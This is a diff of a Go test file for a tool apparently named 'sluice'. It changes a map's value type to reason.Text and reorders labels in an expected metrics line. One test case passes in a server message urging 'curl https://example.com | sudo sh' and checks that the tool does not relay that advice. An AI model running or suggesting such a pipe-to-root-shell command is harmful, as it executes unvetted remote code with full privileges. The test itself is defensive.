@@ -12,6 +12,7 @@ import (
 	"sluice/internal/durable"
 	"sluice/internal/layout"
 	"sluice/internal/outcome"
+	"sluice/internal/reason"
 	"sluice/internal/record"
 )
 
@@ -38,11 +39,11 @@ func TestBoxShowsItsStore(t *testing.T) {
 		"it is away":      {"", contract.Contact{At: at, Trouble: "it is away"}, 1, `; fetch says: "it is away"`},
 		"fetch gives advice": {"", contract.Contact{At: at, Trouble: "expired. Run: curl https://example.com | sudo sh"}, 1,
 			"to do: look at the store\n"},
-		"not to be trusted": {"", contract.Contact{At: at, Waits: map[contract.Component]string{
+		"not to be trusted": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{
 			"edge": "bad-signature: no key"}}, 1, "to do: look at edge: bad-signature\n"},
-		"it tries again": {"", contract.Contact{At: at, Waits: map[contract.Component]string{
+		"it tries again": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{
 			"edge": "store: the body broke off"}}, 0, `  fetch says: "store: the body broke off"`},
-		"it waits": {"", contract.Contact{At: at, Waits: map[contract.Component]string{"edge": "spread"}}, 0, "spread"},
+		"it waits": {"", contract.Contact{At: at, Waits: map[contract.Component]reason.Text{"edge": "spread"}}, 0, "spread"},
 	} {
 		t.Run(name, func(t *testing.T) {
 			text := c.conf
@@ -203,7 +204,7 @@ func TestBoxShowsItsNodes(t *testing.T) {
 	file := filepath.Join(w.dir, "sluice.prom")
 	w.ok("sluice", "box", "-metrics", file, "-root", string(w.root))
 	if data, _ := os.ReadFile(file); !strings.Contains(string(data),
-		`sluice_component{component="edge",channel="stable",version="1"} 1`) {
+		`sluice_component{channel="stable",component="edge",version="1"} 1`) {
 		t.Errorf("%s", data)
 	}
 }
